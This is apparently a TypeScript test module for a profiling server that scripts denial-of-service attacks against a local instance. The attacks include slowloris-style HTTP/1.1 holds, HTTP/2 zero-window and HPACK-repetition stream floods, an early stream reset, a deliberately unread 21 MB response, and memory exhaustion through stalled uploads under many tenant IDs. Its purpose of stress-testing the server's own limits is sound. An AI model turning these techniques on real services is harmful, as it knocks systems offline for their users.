/** Attacks that keep connections, requests or responses open. */
import { constants } from "node:http2";
import { connect, type Socket } from "node:net";

import { type Client, CPU, cpuProfile, ingestPath, selectorOf, times } from "../client.ts";
import type { Attacks } from "./attack.ts";

const HOLD_MS = 10_000;
const [HEADERS, RESET, SETTINGS] = [1, 3, 4];
const { NGHTTP2_FLAG_ACK, NGHTTP2_FLAG_END_HEADERS, NGHTTP2_FLAG_END_STREAM } = constants;
/** In HPACK, this byte repeats the header that was last added to the connection's table. */
const REPEAT_LAST = 0xbe;

export const connectionAttacks: Attacks = {
  "stranger-holds-connections": {
    prepare(client) {
      const openings = [
        Buffer.alloc(0),
        Buffer.from(`GET /live HTTP/1.1\r\nx-unfinished: ${"x".repeat(15_000)}`),
        Buffer.from("GET / HTTP/1.1\r\nhost: localhost\r\n\r\n".repeat(100)),
        ...["/live", "/ready", "/metrics"].map((path) =>
          http2Opening([request(1, headerBlock("GET", path))]),
        ),
      ];
      return {
        strike: () =>
          hold(
            client,
            times(2_000, (i) => openings[i % openings.length]!),
            25,
          ),
      };
    },
  },
  "stranger-holds-streams": {
    prepare(client) {
      const get = headerBlock("GET", "/live");
      const first = Buffer.concat([get, headerField("cookie", "c=".padEnd(3_900, "y"), 0x40)]);
      const later = Buffer.concat([get, Buffer.alloc(4, REPEAT_LAST)]);
      const opening = http2Opening(times(100, (i) => request(2 * i + 1, i === 0 ? first : later)));
      return {
        strike: () =>
          hold(
            client,
            times(400, () => opening),
            150,
          ),
      };
    },
  },
  "tenant-holds-streams": {
    tenant: "red",
    prepare(client) {
      const headers = { ...client.credentials, "content-type": "application/grpc" };
      const block = headerBlock("POST", "/push.v1.PusherService/Push", headers);
      const opening = http2Opening(
        times(100, (i) => frame(HEADERS, NGHTTP2_FLAG_END_HEADERS, 2 * i + 1, block)),
      );
      return {
        strike: () =>
          hold(
            client,
            times(40, () => opening),
            750,
          ),
      };
    },
  },
  "reset-before-continue": {
    prepare(client) {
      const expecting = request(1, headerBlock("POST", "/live", { expect: "100-continue" }));
      const reset = frame(RESET, 0, 1, Buffer.of(0, 0, 0, constants.NGHTTP2_CANCEL));
      return { strike: () => hold(client, [http2Opening([expecting, reset])]) };
    },
  },
  "unread-responses": {
    tenant: "red",
    prepare(client) {
      // JSON spells each of these characters with six bytes, so the response has 21 MB.
      const profile = cpuProfile(
        times(60, (i) => ({ stack: [String(i).padEnd(60_000, "\u0001")], values: [1] })),
      );
      const path = `pyroscope/render?from=now-1h&query=${encodeURIComponent(CPU + selectorOf("unread"))}`;
      const opening = Buffer.from(http1Head(client, `GET /${path}`));
      return {
        plant: () => client.insist(ingestPath("unread"), profile),
        strike: () =>
          Promise.all([
            client.call(path),
            hold(
              client,
              times(40, () => opening),
              500,
            ),
          ]),
      };
    },
  },
  "tenant-suffix-memory": {
    tenant: "red",
    prepare(client) {
      const sizeBytes = 240_000;
      const openings = times(120, (i) => {
        const headers = [`x-scope-orgid: red:${i}`, `content-length: ${sizeBytes + 1}`];
        return Buffer.from(
          http1Head(client, `POST /${ingestPath("stalled", "folded")}`, headers) + "a".repeat(sizeBytes),
        );
      });
      return { strike: () => hold(client, openings, 40) };
    },
  },
};

/**
 * Opens a connection for each opening, from many addresses, sends it, and reads no response. The
 * gaps keep an attack to about a tenth of a processor, since the server doesn't limit the rate of
 * requests (see docs/reference/limits.md).
 */
async function hold(client: Client, openings: readonly Buffer[], gapMs = 0): Promise<void> {
  const port = Number(new URL(client.options.url).port);
  const sockets: Socket[] = [];
  try {
    for (const [index, opening] of openings.entries()) {
      const socket = connect({ port, host: "127.0.0.1", localAddress: `127.0.2.${1 + (index % 250)}` });
      sockets.push(socket);
      socket.write(opening);
      socket.on("error", ({ code }: NodeJS.ErrnoException) => client.note(code ?? "error"));
      socket.once("connect", () => client.note("connected"));
      // This fills the socket's own buffer, and then stops reading.
      socket.once("readable", () => client.note(socket.readableLength > 0 ? "responded" : "closed"));
      await client.pause(gapMs);
    }
    await client.pause(HOLD_MS);
  } finally {
    for (const socket of sockets) socket.destroy();
  }
}

function http1Head(client: Client, requestLine: string, headers: readonly string[] = []): string {
  const authorization = `authorization: ${client.credentials.authorization}`;
  return [`${requestLine} HTTP/1.1`, "host: localhost", authorization, ...headers, "\r\n"].join("\r\n");
}

/** Starts a connection with a window of 0, on which the server can never send a body. */
function http2Opening(frames: readonly Buffer[]): Buffer {
  return Buffer.concat([
    Buffer.from("PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n"),
    frame(SETTINGS, 0, 0, Buffer.of(0, constants.NGHTTP2_SETTINGS_INITIAL_WINDOW_SIZE, 0, 0, 0, 0)),
    frame(SETTINGS, NGHTTP2_FLAG_ACK, 0, Buffer.alloc(0)),
    ...frames,
  ]);
}

function request(streamId: number, block: Buffer): Buffer {
  return frame(HEADERS, NGHTTP2_FLAG_END_HEADERS | NGHTTP2_FLAG_END_STREAM, streamId, block);
}

function frame(type: number, flags: number, streamId: number, payload: Buffer): Buffer {
  const head = Buffer.of(0, 0, 0, type, flags, 0, 0, 0, 0);
  head.writeUIntBE(payload.length, 0, 3);
  head.writeUInt32BE(streamId, 5);
  return Buffer.concat([head, payload]);
}

function headerBlock(method: string, path: string, others: Record<string, string> = {}): Buffer {
  const headers = {
    ":method": method,
    ":scheme": "http",
    ":authority": "localhost",
    ":path": path,
    ...others,
  };
  return Buffer.concat(Object.entries(headers).map(([name, value]) => headerField(name, value)));
}

/** Encodes a header as a literal (RFC 7541, section 6.2). The kind 0x40 adds it to the table. */
function headerField(name: string, value: string, kind = 0): Buffer {
  const literal = (text: string): Buffer => {
    const rest = text.length - 127;
    const length = rest < 0 ? [text.length] : [127, 128 | (rest % 128), rest >> 7];
    return Buffer.concat([Buffer.from(length), Buffer.from(text)]);
  };
  return Buffer.concat([Buffer.of(kind), literal(name), literal(value)]);
}
